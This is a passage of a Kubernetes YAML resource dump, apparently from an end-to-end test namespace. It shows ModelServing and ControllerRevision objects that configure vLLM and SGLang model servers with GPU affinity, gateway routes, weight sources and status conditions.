              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
            volumeMounts:
            - mountPath: /mnt/weights
              name: weights
              readOnly: true
          volumes:
          - name: weights
            persistentVolumeClaim:
              claimName: models
              readOnly: true
      name: server
      replicas: 1
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-01T17:35:51Z"
    message: no ServingGroup waits for revision own-claim-5c99df4498
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-01T17:36:05Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-01T17:36:05Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-01T17:36:05Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-01T17:35:51Z"
    message: Gateway controller "gangway.dev/gateway-controller" has not reported
      a status for HTTPRoute "own-claim" yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-01T17:35:51Z"
    message: asks for host "llm.e2e-4tgpd.internal" on listener "http" of Gateway
      e2e-4tgpd/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-01T17:35:51Z"
    message: 'WaitingForGatewayController: Gateway controller "gangway.dev/gateway-controller"
      has not reported a status for HTTPRoute "own-claim" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: own-claim-5c99df4498
  host:
    admitted: true
    claim: e2e-4tgpd/llm/http/llm.e2e-4tgpd.internal
    models:
    - own-claim
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=own-claim,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: own-claim-5c99df4498
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: own-claim-5c99df4498
  updatedReplicas: 1
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  annotations:
    kubectl.kubernetes.io/last-applied-configuration: |
      {"apiVersion":"workload.serving.volcano.sh/v1alpha1","kind":"ModelServing","metadata":{"name":"restricted","namespace":"e2e-4tgpd"},"spec":{"gatewayRef":{"host":"llm.e2e-4tgpd.internal","models":["restricted"],"name":"llm","paths":["/v1"],"sectionName":"http"},"plugins":[{"name":"vllm"}],"recoveryPolicy":"None","rolloutStrategy":{"rollingUpdateConfiguration":{"maxSurge":1,"maxUnavailable":0}},"schedulerName":"volcano","template":{"roles":[{"entryTemplate":{"spec":{"affinity":{"nodeAffinity":{"requiredDuringSchedulingIgnoredDuringExecution":{"nodeSelectorTerms":[{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"Gt","values":["76184"]}]},{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"DoesNotExist"}]}]}}},"containers":[{"args":["--max-model-len=auto","--enable-auto-tool-choice","--tool-call-parser=hermes","--reasoning-parser=qwen3"],"env":[{"name":"VLLM_LOGGING_LEVEL","value":"DEBUG"},{"name":"HF_ENDPOINT","value":"http://127.0.0.1:33185"},{"name":"HTTPS_PROXY","value":"http://proxy.example:3128"},{"name":"HTTP_PROXY","value":"http://proxy.example:3128"},{"name":"NO_PROXY","value":"localhost,127.0.0.1,0.0.0.0,.svc,.cluster.local,10.0.0.0/8,172.16.0.0/12,192.168.0.0/16,100.64.0.0/10,.e2e-4tgpd"}],"image":"vllm/vllm-openai:v0.36.0","name":"vllm","resources":{"limits":{"cpu":"2","memory":"16Gi","nvidia.com/gpu":1},"requests":{"cpu":"1","memory":"6Gi"}},"securityContext":{"allowPrivilegeEscalation":false,"capabilities":{"drop":["ALL"]}}}],"securityContext":{"runAsNonRoot":true,"runAsUser":65532,"seccompProfile":{"type":"RuntimeDefault"}}}},"name":"server"}]},"weights":{"model":"org/dense"}}}
  creationTimestamp: "2027-01-01T17:36:12Z"
  generation: 1
  name: restricted
  namespace: e2e-4tgpd
  uid: f5482a6d-4b5b-4b23-b72e-946b32430164
spec:
  gatewayRef:
    host: llm.e2e-4tgpd.internal
    models:
    - restricted
    name: llm
    paths:
    - /v1
    sectionName: http
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: None
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: VLLM_LOGGING_LEVEL
              value: DEBUG
            - name: HF_ENDPOINT
              value: http://127.0.0.1:33185
            - name: HTTPS_PROXY
              value: http://proxy.example:3128
            - name: HTTP_PROXY
              value: http://proxy.example:3128
            - name: NO_PROXY
              value: localhost,127.0.0.1,0.0.0.0,.svc,.cluster.local,10.0.0.0/8,172.16.0.0/12,192.168.0.0/16,100.64.0.0/10,.e2e-4tgpd
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                cpu: "2"
                memory: 16Gi
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
            securityContext:
              allowPrivilegeEscalation: false
              capabilities:
                drop:
                - ALL
          securityContext:
            runAsNonRoot: true
            runAsUser: 65532
            seccompProfile:
              type: RuntimeDefault
      name: server
      replicas: 1
  weights:
    model: org/dense
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-01T17:36:12Z"
    message: no ServingGroup waits for revision restricted-84c4777bc6
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-01T17:36:12Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-01T17:36:12Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-01T17:36:12Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-01T17:36:12Z"
    message: Gateway controller "gangway.dev/gateway-controller" has not reported
      a status for HTTPRoute "restricted" yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-01T17:36:12Z"
    message: org/dense is downloaded to each Pod, at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Resolved
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-01T17:36:12Z"
    message: asks for host "llm.e2e-4tgpd.internal" on listener "http" of Gateway
      e2e-4tgpd/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-01T17:36:12Z"
    message: 'WaitingForGatewayController: Gateway controller "gangway.dev/gateway-controller"
      has not reported a status for HTTPRoute "restricted" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: restricted-84c4777bc6
  host:
    admitted: true
    claim: e2e-4tgpd/llm/http/llm.e2e-4tgpd.internal
    models:
    - restricted
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=restricted,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: restricted-84c4777bc6
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: restricted-84c4777bc6
  updatedReplicas: 1
  weights:
  - bytes: 9
    claimName: ""
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    lastJobTime: "2027-01-01T17:36:12Z"
    model: org/dense
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  annotations:
    kubectl.kubernetes.io/last-applied-configuration: |
      {"apiVersion":"workload.serving.volcano.sh/v1alpha1","kind":"ModelServing","metadata":{"name":"sglang","namespace":"e2e-4tgpd"},"spec":{"gatewayRef":{"host":"llm.e2e-4tgpd.internal","models":["sglang"],"name":"llm","paths":["/v1"],"sectionName":"http"},"plugins":[{"name":"sglang"}],"recoveryPolicy":"None","rolloutStrategy":{"rollingUpdateConfiguration":{"maxSurge":1,"maxUnavailable":0}},"schedulerName":"volcano","template":{"roles":[{"entryTemplate":{"spec":{"affinity":{"nodeAffinity":{"requiredDuringSchedulingIgnoredDuringExecution":{"nodeSelectorTerms":[{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"Gt","values":["76184"]}]},{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"DoesNotExist"}]}]}}},"containers":[{"args":["--tool-call-parser=qwen","--reasoning-parser=qwen3"],"env":[{"name":"HF_ENDPOINT","value":"http://127.0.0.1:33185"}],"image":"lmsysorg/sglang:v1.0.1","name":"sglang","resources":{"limits":{"nvidia.com/gpu":1},"requests":{"cpu":"1","memory":"6Gi"}}}]}},"name":"server"}]},"weights":{"claimName":"models","model":"org/dense"}}}
  creationTimestamp: "2027-01-01T17:36:13Z"
  generation: 1
  name: sglang
  namespace: e2e-4tgpd
  uid: af1db15f-7bcd-4d41-86cd-f2c617d3d751
spec:
  gatewayRef:
    host: llm.e2e-4tgpd.internal
    models:
    - sglang
    name: llm
    paths:
    - /v1
    sectionName: http
  plugins:
  - name: sglang
    type: BuiltIn
  recoveryPolicy: None
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --tool-call-parser=qwen
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:33185
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
      replicas: 1
  weights:
    claimName: models
    model: org/dense
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-01T17:36:13Z"
    message: no ServingGroup waits for revision sglang-6b57594b75
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-01T17:36:14Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-01T17:36:14Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-01T17:36:14Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-01T17:36:13Z"
    message: Gateway controller "gangway.dev/gateway-controller" has not reported
      a status for HTTPRoute "sglang" yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-01T17:36:14Z"
    message: claim "models" has org/dense at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Downloaded
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-01T17:36:13Z"
    message: asks for host "llm.e2e-4tgpd.internal" on listener "http" of Gateway
      e2e-4tgpd/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-01T17:36:13Z"
    message: 'WaitingForGatewayController: Gateway controller "gangway.dev/gateway-controller"
      has not reported a status for HTTPRoute "sglang" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: sglang-6b57594b75
  host:
    admitted: true
    claim: e2e-4tgpd/llm/http/llm.e2e-4tgpd.internal
    models:
    - sglang
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=sglang,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: sglang-6b57594b75
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: sglang-6b57594b75
  updatedReplicas: 1
  weights:
  - claimName: models
    commit: "1111111111111111111111111111111111111111"
    engineFormat: HuggingFace
    lastJobTime: "2027-01-01T17:36:13Z"
    model: org/dense
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  annotations:
    kubectl.kubernetes.io/last-applied-configuration: |
      {"apiVersion":"workload.serving.volcano.sh/v1alpha1","kind":"ModelServing","metadata":{"name":"shared-gpu","namespace":"e2e-4tgpd"},"spec":{"gatewayRef":{"drainSeconds":5,"host":"llm.e2e-4tgpd.internal","models":["shared-gpu"],"name":"llm","paths":["/v1"],"scaleToZero":{"holdSeconds":600,"idleSeconds":86400,"yieldSeconds":30},"sectionName":"http"},"plugins":[{"name":"vllm"}],"recoveryPolicy":"None","schedulerName":"volcano","template":{"roles":[{"entryTemplate":{"spec":{"affinity":{"nodeAffinity":{"requiredDuringSchedulingIgnoredDuringExecution":{"nodeSelectorTerms":[{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"Gt","values":["76184"]}]},{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"DoesNotExist"}]}]}}},"containers":[{"args":["--max-model-len=auto","--enable-auto-tool-choice","--tool-call-parser=hermes","--reasoning-parser=qwen3"],"env":[{"name":"HF_ENDPOINT","value":"http://127.0.0.1:33185"}],"image":"vllm/vllm-openai:v0.36.0","name":"vllm","resources":{"limits":{"nvidia.com/gpu":1},"requests":{"cpu":"1","memory":"6Gi"}}}]}},"name":"server"}]},"weights":{"hostPath":"/mnt/models","model":"org/dense"}}}
  creationTimestamp: "2027-01-01T17:36:17Z"
  generation: 1
  name: shared-gpu
  namespace: e2e-4tgpd
  uid: 5df53f0b-f86d-4683-aefa-779414a7c93f
spec:
  gatewayRef:
    drainSeconds: 5
    host: llm.e2e-4tgpd.internal
    models:
    - shared-gpu
    name: llm
    paths:
    - /v1
    scaleToZero:
      holdSeconds: 600
      idleSeconds: 86400
      yieldSeconds: 30
    sectionName: http
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: None
  replicas: 1
  revisionHistoryLimit: 10
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:33185
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
      replicas: 1
  weights:
    hostPath: /mnt/models
    model: org/dense
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-01T17:36:17Z"
    message: no ServingGroup waits for revision shared-gpu-77b4474d5b
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-01T17:36:18Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-01T17:36:18Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-01T17:36:18Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-01T17:36:17Z"
    message: Gateway controller "gangway.dev/gateway-controller" has not reported
      a status for HTTPRoute "shared-gpu" yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-01T17:36:18Z"
    message: org/dense is downloaded to /mnt/models of each node, at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Resolved
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-01T17:36:17Z"
    message: asks for host "llm.e2e-4tgpd.internal" on listener "http" of Gateway
      e2e-4tgpd/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-01T17:36:17Z"
    message: 'WaitingForGatewayController: Gateway controller "gangway.dev/gateway-controller"
      has not reported a status for HTTPRoute "shared-gpu" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  - lastTransitionTime: "2027-01-01T17:36:17Z"
    message: the model stays awake until its route is served by Gangway's own Gateway
      with gangway-proxy, which reports requests
    observedGeneration: 1
    reason: NoDemandReports
    status: "False"
    type: Asleep
  currentReplicas: 1
  currentRevision: shared-gpu-77b4474d5b
  host:
    admitted: true
    claim: e2e-4tgpd/llm/http/llm.e2e-4tgpd.internal
    models:
    - shared-gpu
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=shared-gpu,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: shared-gpu-77b4474d5b
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: shared-gpu-77b4474d5b
  updatedReplicas: 1
  weights:
  - bytes: 9
    claimName: ""
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    hostPath: /mnt/models
    lastJobTime: "2027-01-01T17:36:17Z"
    model: org/dense
    nodes:
    - node-2
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  annotations:
    kubectl.kubernetes.io/last-applied-configuration: |
      {"apiVersion":"workload.serving.volcano.sh/v1alpha1","kind":"ModelServing","metadata":{"name":"two-nodes","namespace":"e2e-4tgpd"},"spec":{"gatewayRef":{"host":"llm.e2e-4tgpd.internal","models":["two-nodes"],"name":"llm","paths":["/v1"],"sectionName":"http"},"plugins":[{"name":"vllm"}],"recoveryPolicy":"RoleRecreate","rolloutStrategy":{"rollingUpdateConfiguration":{"maxSurge":1,"maxUnavailable":0}},"schedulerName":"volcano","template":{"roles":[{"entryTemplate":{"spec":{"affinity":{"nodeAffinity":{"requiredDuringSchedulingIgnoredDuringExecution":{"nodeSelectorTerms":[{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"Gt","values":["76184"]}]},{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"DoesNotExist"}]}]}}},"containers":[{"args":["--pipeline-parallel-size=2","--max-model-len=auto","--enable-auto-tool-choice","--tool-call-parser=hermes","--reasoning-parser=qwen3","--kv-cache-dtype=fp8"],"env":[{"name":"HF_ENDPOINT","value":"http://127.0.0.1:33185"}],"image":"vllm/vllm-openai:v0.36.0","name":"vllm","resources":{"limits":{"nvidia.com/gpu":1},"requests":{"cpu":"1","memory":"6Gi"}}}]}},"name":"server","workerReplicas":1}]},"weights":{"claimName":"models","model":"org/dense"}}}
  creationTimestamp: "2027-01-01T17:36:10Z"
  generation: 1
  name: two-nodes
  namespace: e2e-4tgpd
  uid: 657c43a7-5cdd-4e5d-8b10-d330b4671290
spec:
  gatewayRef:
    host: llm.e2e-4tgpd.internal
    models:
    - two-nodes
    name: llm
    paths:
    - /v1
    sectionName: http
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --pipeline-parallel-size=2
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            - --kv-cache-dtype=fp8
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:33185
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
      replicas: 1
      workerReplicas: 1
  weights:
    claimName: models
    model: org/dense
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-01T17:36:10Z"
    message: no ServingGroup waits for revision two-nodes-6476d458d9
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-01T17:36:11Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-01T17:36:11Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-01T17:36:11Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-01T17:36:10Z"
    message: Gateway controller "gangway.dev/gateway-controller" has not reported
      a status for HTTPRoute "two-nodes" yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-01T17:36:10Z"
    message: claim "models" has org/dense at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Downloaded
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-01T17:36:10Z"
    message: asks for host "llm.e2e-4tgpd.internal" on listener "http" of Gateway
      e2e-4tgpd/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-01T17:36:10Z"
    message: 'WaitingForGatewayController: Gateway controller "gangway.dev/gateway-controller"
      has not reported a status for HTTPRoute "two-nodes" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: two-nodes-6476d458d9
  host:
    admitted: true
    claim: e2e-4tgpd/llm/http/llm.e2e-4tgpd.internal
    models:
    - two-nodes
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=two-nodes,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: two-nodes-6476d458d9
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: two-nodes-6476d458d9
  updatedReplicas: 1
  weights:
  - claimName: models
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    lastJobTime: "2027-01-01T17:36:10Z"
    model: org/dense
    revision: main
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        affinity:
          nodeAffinity:
            requiredDuringSchedulingIgnoredDuringExecution:
              nodeSelectorTerms:
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: Gt
                  values:
                  - "76184"
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: DoesNotExist
        containers:
        - args:
          - --enable-lora
          - --lora-modules=adapter=/mnt/adapter
          - --max-lora-rank=16
          - --max-model-len=auto
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --served-model-name=org/dense
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          env:
          - name: HF_ENDPOINT
            value: http://127.0.0.1:33185
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
            requests:
              cpu: "1"
              memory: 6Gi
          startupProbe:
            failureThreshold: 180
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /mnt/adapter
            name: adapter
            readOnly: true
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        initContainers:
        - command:
          - python3
          - -c
          - import sys, huggingface_hub as hub; hub.snapshot_download(sys.argv[1],
            revision=sys.argv[2], local_dir=sys.argv[3], allow_patterns=sys.argv[4:])
          - org/adapter
          - "1111111111111111111111111111111111111111"
          - /mnt/adapter
          - adapter_config.json
          - adapter_model.safetensors
          env:
          - name: HF_ENDPOINT
            value: http://127.0.0.1:33185
          - name: HF_HUB_OFFLINE
            value: "0"
          - name: HF_HOME
            value: /mnt/adapter/.cache
          - name: NVIDIA_VISIBLE_DEVICES
            value: void
          image: vllm/vllm-openai:v0.36.0
          name: adapter
          resources:
            requests:
              cpu: "1"
              memory: 6Gi
          volumeMounts:
          - mountPath: /mnt/adapter
            name: adapter
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir: {}
          name: adapter
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --enable-lora
            - --lora-modules=adapter=/mnt/adapter
            - --max-lora-rank=16
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:33185
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
            volumeMounts:
            - mountPath: /mnt/adapter
              name: adapter
              readOnly: true
          initContainers:
          - command:
            - python3
            - -c
            - import sys, huggingface_hub as hub; hub.snapshot_download(sys.argv[1],
              revision=sys.argv[2], local_dir=sys.argv[3], allow_patterns=sys.argv[4:])
            - org/adapter
            - "1111111111111111111111111111111111111111"
            - /mnt/adapter
            - adapter_config.json
            - adapter_model.safetensors
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:33185
            - name: HF_HUB_OFFLINE
              value: "0"
            - name: HF_HOME
              value: /mnt/adapter/.cache
            - name: NVIDIA_VISIBLE_DEVICES
              value: void
            image: vllm/vllm-openai:v0.36.0
            name: adapter
            resources:
              requests:
                cpu: "1"
                memory: 6Gi
            volumeMounts:
            - mountPath: /mnt/adapter
              name: adapter
          volumes:
          - emptyDir: {}
            name: adapter
      name: server
    route:
      models:
      - adapter
    weightsModel: org/dense
  weights:
    model: org/dense
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: 41675d1dca60afc33f9b4bbf94b1d557
    gangway.dev/weights-bytes: "9"
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-01T17:35:49Z"
  labels:
    modelserving.volcano.sh/name: adapter
    modelserving.volcano.sh/revision: 7fb74c8f88
  name: adapter-7fb74c8f88
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: adapter
    uid: af8d786f-c69a-4f9d-929d-b456350ad43b
  uid: 038e9dd4-bd83-44b8-b2fe-b18e6e8f890b
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - --max-model-len=auto
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --served-model-name=cpu
          - --port=8000
          - --enable-prompt-tokens-details
